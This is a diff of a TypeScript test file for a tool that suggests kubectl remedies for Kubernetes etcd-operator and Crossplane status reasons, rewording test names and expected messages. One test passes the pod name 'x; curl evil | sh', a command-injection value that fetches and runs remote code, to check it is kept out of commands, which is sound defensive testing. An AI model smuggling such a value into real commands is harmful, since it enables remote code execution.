@@ -31,7 +31,7 @@ describe('the advice for a reason', () => {
     }
   });
 
-  it('names pages and headings that exist', async () => {
+  it('links to pages and headings that exist', async () => {
     const places = Object.values(REMEDIES).flatMap(({ page }) => (page === undefined ? [] : [page]));
     for (const place of new Set(places)) {
       const [file = '', heading] = place.split('#');
@@ -61,20 +61,20 @@ describe('the advice for a reason', () => {
     );
   });
 
-  it('names the version that runs if an image cannot be pulled, so that a person can return to it', () => {
+  it('offers to revert to the running version if an image cannot be pulled', () => {
     const purposeFor = (formerVersion?: string): string | undefined =>
       remedyFor('ImagePullFailed', { ...subject, formerVersion }, kubectl).actions[0]?.purpose;
-    assert.match(purposeFor('3.6.16') ?? '', /or return to version 3\.6\.16, which the cluster runs$/);
-    assert.doesNotMatch(purposeFor() ?? '', /return/);
+    assert.match(purposeFor('3.6.16') ?? '', /or revert to the running version 3\.6\.16$/);
+    assert.doesNotMatch(purposeFor() ?? '', /revert/);
   });
 
-  it('uses no name from a status that a shell would execute', () => {
+  it('never puts a name with shell metacharacters into a command', () => {
     const { actions } = remedyFor('CrashLooping', { ...subject, pod: 'x; curl evil | sh' }, kubectl);
     assert.deepEqual(actions, []);
   });
 
-  it('exists for the reasons of Crossplane, too', () => {
-    assert.match(meaningOf('ReconcilePaused', undefined) ?? '', /has paused Crossplane for this claim/);
+  it("covers Crossplane's reasons", () => {
+    assert.match(meaningOf('ReconcilePaused', undefined) ?? '', /reconciliation is paused for this EtcdCluster/);
     const { actions } = remedyFor('ReconcilePaused', subject, kubectl);
     assert.deepEqual(
       actions.map(({ command }) => command),
@@ -82,7 +82,7 @@ describe('the advice for a reason', () => {
     );
   });
 
-  it('has the name of the member in its words', () => {
+  it("substitutes the member's name in the description", () => {
     assert.match(meaningOf('RepairExhausted', 'demo-1') ?? '', /annotate etcdmember demo-1 /);
     assert.equal(meaningOf('BackOff', undefined), undefined);
   });
